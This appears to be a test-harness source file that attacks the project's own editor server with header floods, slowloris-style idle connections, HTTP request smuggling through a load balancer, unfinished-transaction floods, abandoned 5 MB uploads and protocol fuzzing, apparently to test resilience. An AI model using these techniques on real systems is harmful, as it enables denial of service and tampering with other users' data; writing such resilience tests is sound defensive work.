// One hostile caller, in a process of its own so that it does not delay the record's clock. Its orders come as JSON on stdin.
const fs = require('node:fs');
const tls = require('node:tls');
const { author, bytes, sized, subscribe, varint } = require('./handmade');
const { Random, range, sleep } = require('./util');

const { attack, url, balancerUrl, caFile, token, user, styleSheet, script, target, loot, lootLength } = JSON.parse(fs.readFileSync(0, 'utf8'));
const ca = fs.readFileSync(caFile);
const secureContext = tls.createSecureContext({ ca });
const random = new Random(attack);
const forever = async (pause, work) => { for (let i = 0; ; i++, await sleep(pause)) await work(i); };

function connect(to = url) {
  const { hostname, port } = new URL(to);
  return tls.connect({ host: hostname, port: Number(port || 443), secureContext }).on('error', () => {}).setNoDelay();
}

const ATTACKS = {
  // No token. Pipelined requests of tiny headers, behind answers that it never reads.
  async headers() {
    const head = (headers, length) => `GET / HTTP/1.1\r\nHost: x\r\nContent-Length: ${length}\r\n${'a:b\r\n'.repeat(headers)}\r\n`;
    const padding = 16_383 - head(2600, 1000).length;
    await forever(0, async () => {
      const sockets = range(50).map(() => connect().pause());
      for (const socket of sockets) socket.write(`GET ${styleSheet} HTTP/1.1\r\nHost: x\r\n\r\n`.repeat(12) + head(0, 60_001) + 'x'.repeat(60_000));
      await sleep(700);
      for (let i = 0; i < 22; i++, await sleep(80)) for (const socket of sockets) socket.write(`x${head(2600, padding + 1)}${'x'.repeat(padding)}`);
    });
  },

  // No token. It asks for the editor's script and never reads it, and sends bodies a byte at a time.
  async idlers() {
    for (const _ of range(150)) connect().pause().write(`GET ${script} HTTP/1.1\r\nHost: x\r\n\r\n`.repeat(8));
    const sockets = range(100).map(() => connect());
    for (const socket of sockets) socket.write('POST /ready HTTP/1.1\r\nHost: x\r\nContent-Length: 60000\r\n\r\n');
    await forever(50, () => sockets.forEach(socket => socket.write('x')));
  },

  // Through the balancer, a body that the node might take for the start of somebody else's request.
  smuggling: () => forever(150, i => {
    const start = i % 2 === 0 ? `PUT /api/stories/${target}/text?allow-empty=true HTTP/1.1\r\nX: `
      : `PUT /api/stories/${loot}/text HTTP/1.1\r\nHost: x\r\nAuthorization: Bearer ${token}\r\nContent-Length: ${lootLength}\r\n\r\n`;
    const socket = connect(balancerUrl).on('data', () => setTimeout(() => socket.end(), 50));
    socket.write(`POST /ready HTTP/1.1\r\nHost: x\r\nExpect: x\r\nContent-Length: ${start.length}\r\n\r\n${start}`);
  }),

  // Offers that each begin 40,000 transactions, and finish none.
  unfinished: () => forever(3000, async n => {
    const rows = range(40_000).map(i => bytes(9, varint(i), author(user, n * 40_000 + i), 0, 0, 0x40, 2, sized('x')));
    (await subscribe(url, ca, token, `${user}-own`)).offer(Buffer.concat([bytes(1, varint(rows.length)), ...rows]));
  }),

  // PUTs of 5 MB. It hangs up after each, and they could never succeed.
  hangUps: () => forever(200, () => {
    const socket = connect();
    socket.write(`PUT /api/stories/${user}-puts/text HTTP/1.1\r\nHost: x\r\nAuthorization: Bearer ${token}\r\nIf-Match: "${'0'.repeat(64)}"\r\nContent-Length: 5000000\r\n\r\n`);
    socket.write(Buffer.alloc(5_000_000, 'é'), () => socket.destroy());
  }),

  // Random messages, and random offers to somebody else's story.
  noise: () => forever(20, async () => {
    const link = await subscribe(url, ca, token, target);
    const noise = Buffer.from(range(random.int(1, 60)).map(() => random.int(0, random.pick([3, 255]))));
    if (random.chance(0.5)) link.send(noise);
    else link.offer(bytes(random.int(1, 2), noise));
    setTimeout(link.close, 200);
  }),
};

ATTACKS[attack]();
